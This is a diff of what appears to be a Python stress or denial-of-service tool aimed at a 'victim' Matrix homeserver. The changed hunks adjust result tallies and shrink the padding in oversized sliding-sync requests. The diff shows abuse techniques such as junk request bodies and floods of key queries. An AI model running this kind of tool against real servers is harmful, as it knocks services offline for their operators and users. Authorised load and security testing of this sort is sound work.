@@ -37,7 +37,7 @@ JUNK_BYTES, FILE_BYTES, BODY_BYTES = 60_000, 3_000_000, 13_000_000
 UPLOADERS, HANGING_SERVERS, UNFINISHED_BODIES, EXTREMITIES = 8, 20, 100, 600
 _SLIDING_SYNC = "/_matrix/client/unstable/org.matrix.simplified_msc3575/sync"
 
-Tally = dict[str, Counter[str]]
+Tally = dict[str, dict[str, int]]
 """For each abuse, how often it met each status."""
 Attempt = Callable[[int], Awaitable[int]]
 
@@ -75,7 +75,7 @@ def _main(pipe: Connection, target: Target, identity: Identity, victim: str, roo
         with Federation(identity, aimed) as federation:
             members, servers = Members(aimed), Servers(federation, aimed, victim, room_id)
             abuses = await members.set_up(federation, identity) | await servers.set_up()
-            tally: Tally = {name: Counter() for name in abuses}
+            tally = {name: Counter[str]() for name in abuses}
             running = [
                 asyncio.create_task(_repeat(attempt, per_second, tally[name]))
                 for name, (attempt, per_second) in abuses.items()
@@ -84,7 +84,7 @@ def _main(pipe: Connection, target: Target, identity: Identity, victim: str, roo
             await asyncio.to_thread(pipe.recv)
             for task in filter(asyncio.Task.done, running):
                 task.result()
-            pipe.send(tally)
+            pipe.send({name: dict(statuses) for name, statuses in tally.items()})
 
     uvloop.run(run())
 
@@ -151,7 +151,7 @@ class Members:
         return await self._ask("POST", "/_matrix/client/v3/keys/query", body)
 
     async def _slide(self, number: int) -> int:
-        wanted = [["x", f"{number} {n} " + "a" * 5000] for n in range(200)]
+        wanted = [["x", f"{number} {n} " + "a" * 250] for n in range(200)]
         body = orjson.dumps({"lists": {"a": {"ranges": [[0, 5]], "required_state": wanted}}})
         return await self._ask("POST", _SLIDING_SYNC, body)
 
